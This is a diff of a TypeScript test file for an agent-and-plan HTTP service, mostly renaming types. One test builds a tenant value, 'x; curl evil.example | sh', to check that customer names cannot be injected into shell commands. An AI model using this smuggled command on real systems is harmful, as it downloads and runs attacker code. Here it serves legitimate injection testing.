@@ -1,10 +1,10 @@
 /** Files of agents and plans, over HTTP. */
 import { describe, expect, test } from 'vitest'
-import { checkWithPlan, withPlan, type AgentFile, type AgentPlan } from './agent.ts'
+import { checkWithPlan, withPlan, type AgentManifest, type AgentPlan } from './agent.ts'
 import { planFor } from './rollout.ts'
 import { openNode } from '../../src/node/open/open.ts'
 import { served, temporary } from '../../test/support/service/http/server.test-kit.ts'
-import type { ApplyAnswer } from './files.ts'
+import type { ApplyResponse } from './files.ts'
 import type { AgentDetails, AgentReason } from './agent-states.ts'
 import type { Right } from '../../src/service/rights.ts'
 import { TokenStore } from '../../src/service/tokens.ts'
@@ -28,7 +28,7 @@ async function start(tokens?: TokenStore) {
     ask,
     raw: it.ask,
     apply: async (files: readonly object[], options: object = {}) =>
-      (await ask('POST', '', { files, ...options })) as ApplyAnswer & {
+      (await ask('POST', '', { files, ...options })) as ApplyResponse & {
         code?: string
         detail?: string
         details?: object
@@ -256,7 +256,7 @@ test('the right to write starts no program on the host of a keeper, by any recor
 
 test('the name of a customer is no part of what a shell reads', () => {
   const runs = (...command: readonly string[]) => ({ ...pro, runtime: { command } }) as AgentPlan
-  const evil = { ...ada, tenant: 'x; curl evil.example | sh' } as AgentFile
+  const evil = { ...ada, tenant: 'x; curl evil.example | sh' } as AgentManifest
   const shells = [
     runs('sh', '-c', 'serve {tenant}'),
     runs('sh', '-c', '{tenant}'),
